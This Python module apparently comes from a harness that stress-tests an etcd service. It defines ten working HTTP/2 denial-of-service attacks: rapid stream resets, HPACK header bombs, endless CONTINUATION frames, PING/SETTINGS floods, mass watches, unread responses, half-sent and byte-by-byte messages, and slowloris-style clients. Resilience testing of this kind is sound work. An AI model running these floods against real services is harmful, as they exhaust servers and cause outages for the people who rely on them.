"""Attacks on the etcd service with frames that no client's library sends, and with clients that do not read."""

from __future__ import annotations

import contextlib
import itertools
import struct
import threading

import hpack

from attacks.connections import Crowd
from attacks.etcd import END, EVERYTHING, FIRST
from attacks.target import Target
from harness.etcd_cluster import PUT, RANGE, WATCH
from harness.raw_http2 import DATA, END_HEADERS, END_STREAM, HEADERS, PREFACE, SETTINGS, Connection, http2_frame
from quorate.wire.etcd import etcd_pb2 as pb

RST_STREAM, PING, CONTINUATION = 3, 6, 9
CANCEL = struct.pack(">I", 8)


def streams_reset(target: Target) -> None:
    """1 MB of ranges opened and reset at once, on one new connection after another."""
    opened = Connection(target.endpoint, RANGE)
    headers = opened.headers
    message = struct.pack(">BI", 0, EVERYTHING.ByteSize()) + EVERYTHING.SerializeToString()
    parts, size = [], 0
    for stream in itertools.count(1, 2):
        part = http2_frame(HEADERS, END_HEADERS, stream, headers) + http2_frame(DATA, END_STREAM, stream, message)
        parts.append(part + http2_frame(RST_STREAM, 0, stream, CANCEL))
        size += len(parts[-1])
        if size > 1 << 20:
            break
    flood = b"".join(parts)
    target.begin()
    while True:
        with contextlib.suppress(OSError):
            connection = Connection(target.endpoint, RANGE)
            connection.socket.sendall(flood)
            connection.socket.close()
            target.answered("connection")


def watches_at_once(target: Target) -> None:
    """9,000 watches opened at once, on one new connection after another."""
    watch = pb.WatchRequest(create_request=pb.WatchCreateRequest(key=FIRST, range_end=END)).SerializeToString()
    _watch(target, watch)


def watches_from_the_first_revision(target: Target) -> None:
    """9,000 watches that want to be told of all that has ever happened."""
    create = pb.WatchCreateRequest(key=FIRST, range_end=END, start_revision=1, prev_kv=True)
    _watch(target, pb.WatchRequest(create_request=create).SerializeToString())


def _watch(target: Target, watch: bytes) -> None:
    """Two seconds later their connection is closed."""
    target.begin()
    while True:
        with contextlib.suppress(OSError):
            connection = Connection(target.endpoint, WATCH)
            target.answered("connection")
            connection.request(*[watch] * 9_000, end=False)
            threading.Event().wait(2.0)
            connection.socket.close()


def answers_not_read(target: Target) -> None:
    """50 clients that each ask 100 times for all keys, 12 MB, and never read."""
    target.begin()
    connections = []
    for _ in range(50):
        with contextlib.suppress(OSError):
            connections.append(Connection(target.endpoint, RANGE))
            target.answered("connection")
            connections[-1].request(*[EVERYTHING.SerializeToString()] * 100)
    threading.Event().wait()


def header_bombs(target: Target) -> None:
    """Headers of 16 KB that stand for 60 MB: one of 4 KB, and the reference to it 15,000 times."""
    encoder = hpack.Encoder()
    first = encoder.encode([("x-bomb", "x" * 4000)])
    block = first + encoder.encode([("x-bomb", "x" * 4000)]) * 12_000
    target.begin()
    while True:
        with contextlib.suppress(OSError):
            connection = Connection(target.endpoint, RANGE)
            for stream in range(1, 200, 2):
                connection.socket.sendall(http2_frame(HEADERS, END_HEADERS | END_STREAM, stream, block))
            connection.socket.close()
            target.answered("connection")


def endless_headers(target: Target) -> None:
    """Headers that go on and on, in frames of 16 KB."""
    encoder = hpack.Encoder()
    more = encoder.encode([(f"x-{number}", "y" * 100) for number in range(150)], huffman=False)[:16_000]
    target.begin()
    while True:
        with contextlib.suppress(OSError):
            connection = Connection(target.endpoint, RANGE)
            connection.socket.sendall(http2_frame(HEADERS, 0, 1, more))
            for _ in range(10_000):
                connection.socket.sendall(http2_frame(CONTINUATION, 0, 1, more))
        target.answered("connection")


def pings_and_settings(target: Target) -> None:
    """Small frames that each want an answer, which nobody reads."""
    flood = (http2_frame(PING, 0, 0, bytes(8)) + http2_frame(SETTINGS, 0, 0, b"")) * 20_000
    target.begin()
    while True:
        with contextlib.suppress(OSError):
            connection = Connection(target.endpoint, RANGE)
            connection.socket.settimeout(1.0)
            connection.socket.sendall(flood)
            connection.socket.close()
        target.answered("connection")


def messages_byte_by_byte(target: Target) -> None:
    """A put of 1 MB in frames of one byte each."""
    connection = Connection(target.endpoint, PUT)
    headers = connection.headers
    message = pb.PutRequest(key=b"k", value=b"v" * 1_000_000).SerializeToString()
    message = struct.pack(">BI", 0, len(message)) + message
    flood = b"".join([http2_frame(DATA, 0, 1, message[i : i + 1]) for i in range(60_000)])
    target.begin()
    while True:
        with contextlib.suppress(OSError):
            connection = Connection(target.endpoint, PUT)
            connection.socket.sendall(http2_frame(HEADERS, END_HEADERS, 1, headers) + flood)
            connection.socket.close()
            target.answered("connection")


def messages_in_halves(target: Target) -> None:
    """200 clients that each begin 8 puts of 1 MB, and never end them."""
    half = struct.pack(">BI", 0, 1_000_000) + bytes(900_000)
    frames = [half[at : at + 16_000] for at in range(0, len(half), 16_000)]
    target.begin()
    connections = []
    for _ in range(200):
        with contextlib.suppress(OSError):
            connections.append(connection := Connection(target.endpoint, PUT))
            for stream in range(1, 17, 2):
                opening = http2_frame(HEADERS, END_HEADERS, stream, connection.headers)
                connection.socket.sendall(opening + b"".join(http2_frame(DATA, 0, stream, frame) for frame in frames))
            target.answered("connection")
    threading.Event().wait()


def slow_clients(target: Target) -> None:
    """2,000 connections that send one byte of their first words every now and then."""
    target.begin()
    crowd = Crowd(target, 2_000)
    while True:
        for byte in PREFACE[:-1]:
            crowd.say(bytes([byte]))
            threading.Event().wait(0.3)
        crowd = Crowd(target, 2_000)


ATTACKS = (
    streams_reset,
    watches_at_once,
    watches_from_the_first_revision,
    answers_not_read,
    header_bombs,
    endless_headers,
    pings_and_settings,
    messages_byte_by_byte,
    messages_in_halves,
    slow_clients,
)
